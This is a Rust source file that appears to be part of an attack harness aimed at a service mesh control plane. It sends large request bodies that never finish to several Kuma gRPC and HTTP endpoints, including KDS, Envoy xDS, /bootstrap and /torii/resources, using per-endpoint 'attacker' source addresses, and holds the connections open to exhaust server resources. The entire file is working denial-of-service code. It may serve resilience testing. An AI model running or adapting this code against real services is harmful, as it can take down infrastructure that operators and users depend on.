//! Sends all but the end of a large message to every endpoint that accepts one.

use bytes::Bytes;
use http::Method;

use super::{AttackConnection, HeldConnections};
use crate::raw_client::{Http2Client, Port, grpc_frame, unfinished_body};
use crate::targets::Targets;

const MESSAGE_BYTES: usize = 1 << 20;

pub(super) async fn run(targets: &Targets, count: usize) -> HeldConnections {
    let rpcs: [(&Port, &str); 3] = [
        (
            &targets.kds,
            "/kuma.mesh.v1alpha1.GlobalKDSService/HealthCheck",
        ),
        (
            &targets.kds,
            "/kuma.mesh.v1alpha1.KDSSyncService/ZoneToGlobalSync",
        ),
        (
            &targets.xds,
            "/envoy.service.discovery.v3.AggregatedDiscoveryService/DeltaAggregatedResources",
        ),
    ];
    let routes: [(&Port, Method, &str); 3] = [
        (&targets.xds, Method::POST, "/bootstrap"),
        (&targets.global_api, Method::PUT, "/torii/resources"),
        (&targets.zone_api, Method::PUT, "/torii/resources"),
    ];
    let body = Bytes::from(vec![b' '; MESSAGE_BYTES]);
    let mut held = HeldConnections::default();
    let per_endpoint = count / (rpcs.len() + routes.len());
    for (number, (port, path)) in rpcs.into_iter().enumerate() {
        let request = |connection: &Http2Client| {
            let request = connection.grpc_request(path).header("client-id", "east");
            request.body(unfinished_body(grpc_frame(&body, MESSAGE_BYTES + 100)))
        };
        hold_requests(
            &mut held,
            &port.with_source(targets.attacker_address(number)),
            per_endpoint,
            request,
        )
        .await;
    }
    for (number, (port, method, path)) in routes.into_iter().enumerate() {
        let request = |connection: &Http2Client| {
            let request = connection.request(&method, path);
            request.body(unfinished_body(body.clone()))
        };
        hold_requests(
            &mut held,
            &port.with_source(targets.attacker_address(number)),
            per_endpoint,
            request,
        )
        .await;
    }
    held
}

/// Sends `count` unfinished requests on one connection and holds them open.
pub(super) async fn hold_requests(
    held: &mut HeldConnections,
    port: &Port,
    count: usize,
    request: impl Fn(&Http2Client) -> http::Result<http::Request<crate::raw_client::Body>>,
) {
    let Ok(connection) = port.connect().await else {
        return;
    };
    for _ in 0..count {
        let response = connection.send(request(&connection).unwrap());
        held.requests.push(Box::new(response));
    }
    held.add(AttackConnection::Http2(connection));
}
